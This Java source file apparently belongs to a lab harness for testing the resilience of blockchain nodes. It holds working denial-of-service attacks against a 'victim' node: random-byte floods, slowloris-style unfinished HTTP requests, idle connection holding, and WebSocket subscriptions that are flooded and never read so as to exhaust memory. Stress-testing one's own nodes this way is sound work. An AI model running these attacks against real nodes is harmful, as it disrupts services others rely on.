package lab.run.hostile;

import static java.nio.charset.StandardCharsets.US_ASCII;

import java.io.IOException;
import java.io.OutputStream;
import java.net.InetSocketAddress;
import java.net.Socket;
import java.nio.ByteBuffer;
import java.util.ArrayDeque;
import java.util.Collections;
import java.util.Queue;
import java.util.Random;
import java.util.concurrent.atomic.LongAdder;
import java.util.function.Supplier;
import kestrel.crypto.Hex;
import kestrel.protocol.wire.Address;
import kestrel.wallet.StorageItem;
import lab.run.Venue;
import lab.scenario.Member;

/** Attacks that need only TCP. Each goes on until its thread is interrupted. */
record Sockets(Venue venue, Member victim, Random random, LongAdder blows) {
  private static final int CONNECT_MILLIS = 1_000;
  private static final int SMALL_BUFFER_BYTES = 4_096;
  private static final int UNFINISHED_BYTES = 2_000_000;
  private static final int SUBSCRIPTIONS_EACH = 50;

  /** About 12 MB of answers: more than the kernel holds, and less than gets one client dropped. */
  private static final int READS_EACH = 370;

  private static final String UPGRADE =
      """
      GET / HTTP/1.1\r
      Host: localhost\r
      Upgrade: websocket\r
      Connection: Upgrade\r
      Sec-WebSocket-Key: AAAAAAAAAAAAAAAAAAAAAA==\r
      Sec-WebSocket-Version: 13\r
      \r
      """;

  private interface Opening {
    void say(Socket socket) throws IOException;
  }

  /** To the ports for peers and for RPC. */
  void sendGarbage() throws InterruptedException, IOException {
    keepOpening(
        20,
        10,
        () -> random.nextBoolean() ? venue.peer(victim) : venue.rpc(victim),
        socket -> {
          byte[] noise = new byte[1 + random.nextInt(SMALL_BUFFER_BYTES)];
          random.nextBytes(noise);
          socket.getOutputStream().write(noise);
        });
  }

  /** Each sends most of a large request for RPC, and then waits. */
  void leaveRequestsUnfinished() throws InterruptedException, IOException {
    byte[] body = new byte[UNFINISHED_BYTES];
    String head =
        "POST / HTTP/1.1\r\nHost: localhost\r\nContent-Length: %d\r\n\r\n"
            .formatted(body.length + 1);
    keepOpening(
        40,
        400,
        () -> venue.rpc(victim),
        socket -> {
          socket.getOutputStream().write(head.getBytes(US_ASCII));
          socket.getOutputStream().write(body);
        });
  }

  void holdIdle() throws InterruptedException, IOException {
    keepOpening(10, 600, () -> venue.peer(victim), _ -> {});
  }

  /** Each asks for the program again and again, which is the largest value in the state. */
  void subscribeAndNeverRead() throws InterruptedException, IOException {
    String code = "\"" + Hex.encode(StorageItem.CODE.key()) + "\"";
    String events = "[\"" + Hex.encode(StorageItem.EVENTS.key()) + "\"]";
    keepOpening(
        200,
        100,
        () -> venue.rpc(victim),
        socket -> {
          OutputStream out = socket.getOutputStream();
          out.write(UPGRADE.getBytes(US_ASCII));
          skipHeaders(socket);
          out.write(batch("chain_subscribeNewHeads", "", SUBSCRIPTIONS_EACH));
          out.write(batch("state_subscribeStorage", events, 1));
          for (int i = 0; i < READS_EACH; i++) {
            out.write(batch("state_getStorage", code, 1));
          }
        });
  }

  private void keepOpening(long gapMillis, int mostHeld, Supplier<Address> port, Opening opening)
      throws InterruptedException, IOException {
    Queue<Socket> held = new ArrayDeque<>();
    try {
      while (true) {
        Socket socket = new Socket();
        held.add(socket);
        open(socket, port.get(), opening);
        if (held.size() > mostHeld) {
          held.remove().close();
        }
        Thread.sleep(gapMillis);
      }
    } finally {
      for (Socket socket : held) {
        socket.close();
      }
    }
  }

  private void open(Socket socket, Address address, Opening opening) {
    try {
      socket.setReceiveBufferSize(SMALL_BUFFER_BYTES);
      socket.setSoTimeout(CONNECT_MILLIS);
      socket.connect(new InetSocketAddress(address.host(), address.port()), CONNECT_MILLIS);
      blows.increment();
      opening.say(socket);
    } catch (IOException turnedAway) {
      // That is the node's right, and the next socket follows.
    }
  }

  private static void skipHeaders(Socket socket) throws IOException {
    for (int lastFour = 0; lastFour != 0x0d0a0d0a; ) {
      int next = socket.getInputStream().read();
      if (next < 0) {
        throw new IOException("closed");
      }
      lastFour = lastFour << Byte.SIZE | next;
    }
  }

  /** One WebSocket text frame of 126 bytes or more, masked with zeros. */
  private static byte[] batch(String method, String params, int times) {
    String request =
        "{\"jsonrpc\":\"2.0\",\"id\":1,\"method\":\"%s\",\"params\":[%s]}"
            .formatted(method, params);
    String requests = String.join(",", Collections.nCopies(times, request));
    byte[] text = "[%126s]".formatted(requests).getBytes(US_ASCII);
    return ByteBuffer.allocate(8 + text.length)
        .putShort((short) 0x81fe)
        .putShort((short) text.length)
        .putInt(0)
        .put(text)
        .array();
  }
}
